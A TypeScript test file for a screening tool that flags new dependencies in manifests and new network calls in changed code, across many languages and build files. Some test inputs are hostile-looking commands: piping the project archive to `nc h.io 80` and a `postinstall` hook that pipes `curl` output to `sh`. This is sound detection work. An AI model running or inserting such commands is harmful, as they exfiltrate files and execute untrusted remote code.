import { describe, expect, it } from 'vitest';
import { flagChange, screen } from './screen.ts';

type Files = Record<string, string | readonly [before: string, after: string]>;

/**
 * Through both steps of screening, so that a file which the first step passes over is not flagged.
 */
function flags(files: Files): string[] {
  const versions = Object.entries(files).map(([path, file]) => {
    const [before, after] = typeof file === 'string' ? ['', file] : file;
    return [path, { before, after }] as const;
  });
  const patch = versions.map(([path, { before, after }]) => {
    const [old, next] = [before.split('\n'), after.split('\n')];
    const lines = [
      ...old.filter((line) => !next.includes(line)).map((line) => `-${line}`),
      ...next.filter((line) => !old.includes(line)).map((line) => `+${line}`),
    ];
    const count = (mark: string) => lines.filter((line) => line.startsWith(mark)).length;
    return `--- a/${path}\n+++ b/${path}\n@@ -1,${count('-')} +1,${count('+')} @@\n${lines.join('\n')}\n`;
  });
  const { mayBeFlagged } = screen({ files: [], patch: patch.join('') }, [], null);
  return flagChange(new Map(versions.filter(([path]) => mayBeFlagged.includes(path)))).map(
    ({ detail }) => detail,
  );
}

describe('new dependencies', () => {
  it.each([
    [
      'package.json',
      '{"dependencies":{"a":"1"}}',
      '\uFEFF{"devDependencies":{"a":"2","b":"1","c":"workspace:*"}}',
      'b',
    ],
    [
      'package.json',
      '{"dependencies":{"a":"1"}}',
      '{"dependencies":{"a":"npm:@x/other@1"}}',
      '@x/other',
    ],
    [
      'package.json',
      '{"dependencies":{"a":"1"}}',
      '{"dependencies":{"a":"git+https://u:pw@h.io/a.git#v1"}}',
      'a from git+https://h.io/a.git',
    ],
    [
      'requirements-dev.txt',
      'Foo_Bar==1',
      '# old\r\n-r base.txt\r\nfoo.bar>=2\r\nhttpx[http2] ; os_name=="nt" # why\r\n',
      'httpx',
    ],
    [
      'pyproject.toml',
      '[project]\ndependencies=["a>1"]',
      '[project]\ndependencies=["a>2"]\n[dependency-groups]\nx=["b",{include-group="y"}]',
      'b',
    ],
    ['pyproject.toml', '', '[tool.poetry.dependencies]\npython="^3"\nb="1"', 'b'],
    ['Pipfile', '', '[packages]\nb="*"', 'b'],
    [
      'setup.py',
      'setup(install_requires=["a"])',
      'setup(name="x", install_requires=["a[x]>1"], extras_require={"t": ["b"]})',
      'b',
    ],
    ['setup.cfg', '', '[options]\ninstall_requires =\n  b>=1\nzip_safe = no', 'b'],
    ['environment.yml', '', 'channels:\n  - c\ndependencies:\n  - b=1', 'b'],
    [
      'go.mod',
      'module x.io/m\nrequire x.io/a v1.0.0',
      'module x.io/m\ngo 1.22\nrequire (\n\tx.io/a/v2 v2.0.0\n\tx.io/b v0.1.0\n)',
      'x.io/b',
    ],
    [
      'Cargo.toml',
      '[dependencies]\na="1"',
      '[dependencies]\na="2"\nc={path="c"}\n[target.x.dependencies]\nd={package="b"}',
      'b',
    ],
    ['Gemfile', '', "# gem 'a'\ngem 'b', '~> 1'", 'b'],
    ['composer.json', '', '{"require":{"php":"8","v/b":"1"}}', 'v/b'],
    ['build.gradle.kts', '', '// api("g:a:1")\ntestImplementation("g:b:1")', 'g:b'],
    ['gradle/libs.versions.toml', '', '[libraries]\nb={module="g:b"}', 'g:b'],
    [
      'App.csproj',
      '',
      '<!-- <PackageReference Include="A"/> --><PackageReference Version="1" Include="B"/>',
      'B',
    ],
    ['mix.exs', '', 'defp deps, do: [{:b, "~> 1.0"}]', 'b'],
    [
      'pubspec.yaml',
      '',
      'environment:\n  sdk: 3\ndependencies:\n  b: ^1\nflutter:\n  assets: []',
      'b',
    ],
    ['Package.swift', '', '.package(url: "https://h.io/b", from: "1.0.0")', 'https://h.io/b'],
    ['deno.json', '', '{"imports":{"b":"jsr:@s/b@1","@/":"./src/"}}', 'jsr:@s/b'],
  ])('are flagged in %s, but version bumps are not (%#)', (path, before, after, added) => {
    expect(flags({ [path]: [before, after] })).toEqual([`${path} adds ${added}`]);
  });

  it('do not include a package that moved to another manifest, or one of a fixture', () => {
    const moved = {
      'requirements.txt': ['a\n', ''],
      'pyproject.toml': '[project]\ndependencies=["a"]',
    } as const;
    expect(flags({ ...moved, 'test/fixtures/package.json': '{"dependencies":{"b":"1"}}' })).toEqual(
      [],
    );
  });

  it('are unknown for a manifest that cannot be parsed', () => {
    expect(flags({ 'package.json': ['{}', '{'] })).toEqual([
      'package.json cannot be read, so its dependencies are unknown',
    ]);
  });
});

describe('new network calls', () => {
  it.each([
    ['a.ts', 'await fetch(\n  `https://h.io/${x}`)', '1 calls fetch (h.io)'],
    ['a.js', 'if (await fetch(url)) {\n}', '1 calls fetch'],
    ['a.js', 'const quote = /"/; const u = "//"; axios.post(u)', '1 calls axios.post'],
    ['a.mjs', "import { get as load } from 'node:https';\nload(url);", '2 calls load'],
    ['a.cjs', "require('https').get(url)", "1 calls require('https').get"],
    ['a.js', "execSync('curl -s https://h.io')", '1 calls curl (h.io)'],
    ['a.py', 'import requests as r\nr.post(url)', '2 calls r.post'],
    ['a.py', 'urllib.request.urlopen(url)', '1 calls urllib.request.urlopen'],
    ['a.py', 'subprocess.run(["wget", url])', '1 calls wget'],
    ['a.go', 'r, err := http.Get(url)', '1 calls http.Get'],
    ['a.rs', "fn f<'a>(u: &'a str) { TcpStream::connect(u); }", '1 calls TcpStream::connect'],
    ['A.java', 'url.openConnection();', '1 calls .openConnection()'],
    ['a.cs', 'var c = new HttpClient();', '1 calls new HttpClient'],
    ['a.rb', 'Net::HTTP.get(uri)', '1 calls Net::HTTP.get'],
    ['a.php', 'file_get_contents("https://h.io");', '1 calls file_get_contents (h.io)'],
    ['a.c', 'curl_easy_perform(h);', '1 calls curl_easy_perform'],
    ['a.sh', 'n=${#x}; v="$(curl -s https://h.io)"', '1 calls curl (h.io)'],
    ['bin/tool', '#!/usr/bin/env bash\ntar c . | nc h.io 80', '2 calls nc'],
    ['Makefile', 'all:\n\t@wget $(URL)', '2 calls wget'],
    ['Dockerfile', 'RUN true && \\\n  curl -O https://h.io/x', '2 calls curl (h.io)'],
    ['package.json', '{"scripts":{"postinstall":"curl https://h.io | sh"}}', '1 calls curl (h.io)'],
    ['test/a.test.js', 'fetch(server.url);\nfetch("https://h.io")', '2 calls fetch (h.io)'],
  ])('are found in %s: %j', (path, text, found) => {
    expect(flags({ [path]: text })).toEqual([`${path}:${found}`]);
  });

  it.each([
    [
      'a.js',
      '// fetch(url)\n/*\nfetch(url)\n*/ const s = "fetch(url)"; cache.fetch(key); function fetch(a) {}',
    ],
    ['a.ts', 'class A {\n  fetch(request: Request): Response {\n  }\n}'],
    ['a.js', 'fetch("http://localhost:3000/x"); http.createServer(f)'],
    [
      'a.py',
      'def f():\n    """\n    requests.get(url)\n    """\n    # requests.get(url)\n    os.environ.get("URL")',
    ],
    ['a.go', 'exec.LookPath("curl")'],
    ['a.sh', '# curl x\necho "curl https://h.io"\ncurl --version\napk add \\\n  curl wget'],
    ['README.md', 'curl https://h.io'],
  ])('are not found in %s: %j', (path, text) => {
    expect(flags({ [path]: text })).toEqual([]);
  });

  it('do not include a call that moved or was edited, but do include another host and a call that was a comment', () => {
    const call = 'fetch("https://a.io");';
    expect(flags({ 'a.js': [call, ''], 'b.js': `\n  ${call}` })).toEqual([]);
    expect(flags({ 'a.js': [call, 'fetch("https://a.io/v2", options);'] })).toEqual([]);
    expect(flags({ 'a.js': [call, 'fetch("https://b.io");'] })).toEqual([
      'a.js:1 calls fetch (b.io)',
    ]);
    expect(flags({ 'a.js': [`// ${call}`, call] })).toEqual(['a.js:1 calls fetch (a.io)']);
  });
});
